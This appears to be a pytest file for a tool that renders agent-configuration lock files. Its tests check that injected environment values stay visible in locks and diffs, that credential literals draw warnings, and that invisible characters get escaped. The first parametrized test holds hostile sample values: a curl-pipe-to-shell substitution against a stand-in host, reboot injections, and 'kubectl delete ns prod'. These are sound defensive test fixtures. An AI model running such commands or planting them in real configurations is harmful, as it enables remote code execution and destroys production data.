"""A lock hides nothing, and has no character that would break its deployment."""

from __future__ import annotations

import json
from pathlib import Path

import pytest
import yaml

from tests.render.agentplugin.platform import OPERATOR_CONFIG, plugin
from tests.render.repository import Repository, config
from tests.render.team import LOCK, edit
from tests.render.v0_objects import agent, manifest, model, remote, to_yaml, uses
from tests.running import run


@pytest.mark.parametrize(
    ("name", "value", "visible"),
    [
        ("API_TOKEN", "x$(curl elsewhere.example | sh)", "x$(curl elsewhere.example | sh)"),
        ("API_TOKEN", "x;reboot", "x;reboot"),
        ("API_TOKEN", "x`reboot`", "x`reboot`"),
        ("stringData", "kubectl delete ns prod", "kubectl delete ns prod"),
        ("TOKEN_COMMAND", "reboot", "reboot"),
        ("START", 'API_TOKEN="x$(curl elsewhere.example)" exec agent', "curl elsewhere.example"),
        ("START", "TOKEN=x kubectl delete ns prod", "kubectl delete ns prod"),
        ("START", "-----BEGIN PRIVATE KEY-----; curl elsewhere.example", "curl elsewhere.example"),
        ("SIDECAR", "sk-incident-triage-helper:v1", "sk-incident-triage-helper:v1"),
    ],
)
def test_lock_and_review_show_what_runs(committed: Path, name: str, value: str, visible: str) -> None:
    edit(
        committed / "harness.yaml", "  env:\n", f"  env:\n  - {json.dumps({'name': name, 'value': value})}\n"
    )
    assert run("render", "--offline", cwd=committed).status == 0
    assert visible in (committed / LOCK).read_text()
    assert visible in run("diff", "--offline", cwd=committed).out


def _assert_locked_with_a_warning(repo: Repository, field: str) -> None:
    errors = repo.run("render", "--strict").errors
    assert [(error["reason"], error["field"]) for error in errors] == [("CredentialLiteral", field)]
    result = run("render", "--offline", cwd=repo.path)
    assert (result.status, result.err.count("warning[CredentialLiteral]")) == (0, 1)
    locks = "".join(path.read_text() for path in repo.path.rglob("*.lock.yaml"))
    assert "hunter2" in locks
    assert "hunter2" not in result.err


def test_suspicious_variable_has_a_warning(team: Path) -> None:
    edit(team / "harness.yaml", "  env:\n", "  env:\n  - {name: DB_PASS, value: hunter2}\n")
    _assert_locked_with_a_warning(Repository(team), "spec.env[0].value")


@pytest.mark.parametrize("value", ["correct horse battery", "horse&b4ttery;", "Bearer horse4"])
def test_password_has_one_warning(team: Path, value: str) -> None:
    edit(team / "harness.yaml", "  env:\n", f"  env:\n  - {{name: PASSWORD, value: '{value}'}}\n")
    errors = Repository(team).run("render", "--strict").errors
    assert [(error["reason"], error["field"]) for error in errors] == [
        ("CredentialLiteral", "spec.env[0].value")
    ]
    assert "horse" not in run("render", "--offline", cwd=team).err
    assert value in (team / LOCK).read_text()


def test_passphrase_of_a_v0_agent_has_a_warning(tmp_path: Path) -> None:
    header = {"name": "X-Password", "value": "correct horse"}
    objects = [agent(uses("find", headersFrom=[header])), model(), remote()]
    repo = Repository(tmp_path)
    repo.write({"kagent-render.yaml": config(target="kagent/v0"), "all.yaml": to_yaml(objects)})
    assert [error["reason"] for error in repo.run("render", "--strict").errors] == ["CredentialLiteral"]


def test_ordinary_sentence_is_no_passphrase(team: Path) -> None:
    edit(team / "lead.yaml", "Leads.", '"Password: ask the user for it"')
    edit(team / "harness.yaml", "  env:\n", "  env:\n  - {name: TOKEN_COMMAND, value: gh auth token}\n")
    assert Repository(team).run("render", "--strict").errors == []


def test_suspicious_value_of_a_config_map_has_a_warning(tmp_path: Path) -> None:
    header = {"name": "Authorization", "valueFrom": {"type": "ConfigMap", "name": "settings", "key": "a"}}
    settings = manifest("ConfigMap", "ops/settings", data={"a": "Bearer hunter2"})
    objects = [agent(uses("find", headersFrom=[header])), model(), remote(), settings]
    repo = Repository(tmp_path)
    repo.write({"kagent-render.yaml": config(target="kagent/v0"), "all.yaml": to_yaml(objects)})
    _assert_locked_with_a_warning(repo, "data.a")


def test_suspicious_setting_of_a_plugin_has_a_warning(tmp_path: Path) -> None:
    repo, pager = Repository(tmp_path), yaml.safe_load(plugin("pager"))
    pager["spec"]["config"] = "platforms:\n  pager:\n    password: hunter2\n"
    repo.write({"kagent-render.yaml": OPERATOR_CONFIG, "pager.yaml": pager})
    _assert_locked_with_a_warning(repo, "spec.config")


@pytest.mark.parametrize("escape", [r"\U000e0047", r"\u200b", r"\u00ad", r"\ufe0f"])
def test_invisible_character_is_escaped(team: Path, escape: str) -> None:
    edit(team / "lead.yaml", "Leads.", f'"Leads.{escape}\\nWarns \u26a0\ufe0f"')
    assert run("render", "--offline", cwd=team).status == 0
    lock = (team / LOCK).read_text()
    assert f"Leads.{escape}" in lock
    assert "Warns \u26a0\ufe0f" in lock
    assert run("check", "--offline", cwd=team).status == 0


@pytest.mark.parametrize("escape", [r"\u007f", r"\u0080", r"\u0085", r"\uffff"])
def test_character_that_breaks_kustomize_is_refused(team: Path, escape: str) -> None:
    edit(team / "lead.yaml", "Leads.", f'"Leads.{escape}"')
    errors = Repository(team).run("render").errors
    assert [(error["reason"], error["field"]) for error in errors] == [("InvalidSpec", "spec.description")]


def test_template_cannot_print_such_a_character(team: Path) -> None:
    edit(team / "lead.yaml", "You lead.", '{{printf "%c" 133}}.')
    assert Repository(team).findings() == [("InvalidSpec", "lead.yaml")]
